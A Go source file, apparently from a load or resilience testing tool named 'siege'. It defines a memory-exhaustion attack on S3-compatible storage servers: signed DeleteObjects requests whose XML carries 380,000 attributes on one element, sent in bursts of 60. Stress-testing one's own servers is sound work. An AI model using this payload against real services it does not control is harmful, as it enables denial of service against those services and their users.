package siege

import (
	"context"
	"fmt"
	"net"
	"net/http"
	"sync"
	"time"
)

// documents returns attacks with documents that need much more memory after parsing. They require a
// valid key. The documents are sent in bursts of 60, with an average of 6 (24 MB) per second.
func documents() []Attack {
	return []Attack{{Name: "xml-attributes", Connections: 60, PerSecond: 60, Fast: true, Pause: 10 * time.Second, misuse: deleteWithAttributes}}
}

// attributed returns a DeleteObjects document just below the limit of 4 MiB, with 380,000
// attributes on one element.
var attributed = sync.OnceValues(func() (body []byte, digests http.Header) {
	body = append(body, "<Delete><Object"...)
	for i := range 380_000 {
		body = fmt.Appendf(body, ` %s=""`, attributeName(i))
	}
	body = append(body, "><Key>a</Key></Object></Delete>"...)
	return body, digestsOf(body)
})

// attributeName returns a different name of seven letters for each number.
func attributeName(i int) string {
	name := []byte("aaaaaaa")
	for at := range name {
		name[at] += byte(i % 26)
		i /= 26
	}
	return string(name)
}

func deleteWithAttributes(_ context.Context, t *Target, c net.Conn) int {
	body, digests := attributed()
	return send(c, t.signed(http.MethodPost, "/"+t.Bucket+"?delete=", t.SecretKey, len(body), digests), body)
}
